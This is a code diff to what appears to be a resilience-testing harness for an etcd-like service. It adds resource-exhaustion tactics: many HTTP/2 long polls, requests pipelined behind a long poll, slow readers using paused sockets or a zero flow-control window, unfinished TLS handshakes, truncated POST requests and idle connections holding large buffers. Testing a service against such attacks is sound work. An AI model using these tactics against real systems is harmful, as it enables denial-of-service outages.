@@ -4,8 +4,14 @@ import { createSocket } from "node:dgram";
 import { isIPv6, type Socket } from "node:net";
 import { frame as toDnsFrame } from "#discovery/dns/server-tcp.ts";
 import { must } from "#lib/assert.ts";
-import { frame, HELLO } from "#test/wire/grpc/support/frames.ts";
-import { FrameFlag, FrameType } from "#wire/grpc/http2/http2.ts";
+import {
+  frame,
+  HELLO,
+  httpHeaders,
+  settings,
+  headers as toHeadersFrame,
+} from "#test/wire/grpc/support/frames.ts";
+import { FrameFlag, FrameType, Setting } from "#wire/grpc/http2/http2.ts";
 import * as rpc from "#wire/proto/gen/rpc.ts";
 import { TokenKey, type Unsigned } from "#wire/signed/token-key.ts";
 import { buildSrvQuery, formatLargeMember } from "../attacks/attacks.ts";
@@ -29,7 +35,10 @@ const LARGE_MEMBERS = 32;
 /** Enough tokens to get past the limits for each token. */
 const IDLE_TOKENS_MAX = 100;
 /** The sockets of all tactics but the long polls. */
-const OTHER_SOCKETS = 9800;
+const OTHER_SOCKETS = 13_500;
+const SLOW_READER_MS = 60_000;
+/** A whole TLS record with the first bytes of a ClientHello that claims to have 65,535. */
+const UNFINISHED_HANDSHAKE = Buffer.from("16030100060100ffff0303", "hex");
 const YEAR_MS = 365 * 86_400_000;
 
 const pick = <T>(list: readonly T[]): T => must(list[randomInt(list.length)], () => "the list is empty");
@@ -72,6 +81,15 @@ function keepRequesting(
   socket.write(request);
 }
 
+/** Returns a request, several times in a row. */
+function buildRequest(route: string, times: number): Buffer {
+  return Buffer.concat(Array.from({ length: times }, () => buildHttpRequest(route, "", { Host: HOST })));
+}
+
+function sendOnce(client: AttackerClient, to: 443 | "http/1.1", bytes: Buffer): Promise<void> {
+  return client.hold(pickAddress(), to, (socket) => socket.write(bytes));
+}
+
 function watch(socket: Socket, token: string): void {
   const folder = `/_etcd/registry/${token}/members`;
   const createRequest = rpc.newWatchCreateRequest({
@@ -79,7 +97,18 @@ function watch(socket: Socket, token: string): void {
     rangeEnd: Buffer.from(`${folder}0`),
   });
   const request = rpc.encodeWatchRequest(rpc.newWatchRequest({ createRequest }));
-  socket.write(Buffer.concat([HELLO, encodeGrpcCalls(100, "Watch/Watch", request)]));
+  sendFrames(socket, encodeGrpcCalls(100, "Watch/Watch", request));
+}
+
+/** Encodes as many requests as one HTTP/2 connection may have open. */
+function encodeHttp2Requests(path: string): Buffer {
+  const list = httpHeaders("GET", path);
+  return Buffer.concat(Array.from({ length: 100 }, (_, at) => toHeadersFrame(2 * at + 1, list, true)));
+}
+
+/** Starts HTTP/2 with these frames, and keeps the connection open. */
+function sendFrames(socket: Socket, ...frames: readonly Buffer[]): void {
+  socket.write(Buffer.concat([HELLO, ...frames]));
   // The service pings only a silent connection, so the frame arrives alone.
   socket.on("data", (chunk: Buffer) => {
     if (chunk.length === 17 && chunk[3] === FrameType.ping)
@@ -226,6 +255,55 @@ export async function prepareTactics(setup: AttackerClient): Promise<Readonly<Re
       perSecond: 150,
       openMax: Math.min(20_000, ATTACKER_SOCKETS_MAX - OTHER_SOCKETS),
       act: (client) => holdRequest(client, "http/1.1", `GET /${pick(idle)}?wait=true&recursive=true`),
+    },
+    "100 long polls over HTTP/2": {
+      perSecond: 3,
+      openMax: 200,
+      act: (client) =>
+        client.hold(pickAddress(), "h2", (socket) =>
+          sendFrames(socket, encodeHttp2Requests(`/${pick(idle)}?wait=true&recursive=true`)),
+        ),
+    },
+    "30 requests behind a long poll": {
+      perSecond: 15,
+      openMax: 1000,
+      act: (client) =>
+        sendOnce(client, "http/1.1", buildRequest(`GET /${pick(idle)}?wait=true&recursive=true`, 31)),
+    },
+    "slow readers": {
+      perSecond: 2,
+      openMax: 200,
+      act: (client) =>
+        client.hold(pickAddress(), "http/1.1", (socket) => {
+          socket.pause().write(buildRequest(`GET /${large}`, 30));
+          // A paused socket does not notice that the service has closed it.
+          socket.setTimeout(SLOW_READER_MS, () => socket.destroy());
+        }),
+    },
+    "slow readers over HTTP/2": {
+      perSecond: 0.5,
+      openMax: 100,
+      act: (client) =>
+        client.hold(pickAddress(), "h2", (socket) =>
+          sendFrames(socket, settings([Setting.initialWindowSize, 0]), encodeHttp2Requests(`/${large}`)),
+        ),
+    },
+    "unfinished handshakes": {
+      perSecond: 30,
+      openMax: 400,
+      act: (client) => sendOnce(client, 443, UNFINISHED_HANDSHAKE),
+    },
+    "unfinished requests": {
+      perSecond: 15,
+      openMax: 500,
+      act: (client) =>
+        sendOnce(client, "http/1.1", buildHttpRequest("POST /new", "a".repeat(2000), {}).subarray(0, -1)),
+    },
+    // A TLS connection keeps a buffer the size of its largest response.
+    "idle after a large response": {
+      perSecond: 20,
+      openMax: 1300,
+      act: (client) => holdRequest(client, "http/1.1", `GET /${large}`),
     },
     "live pages": {
       perSecond: 40,
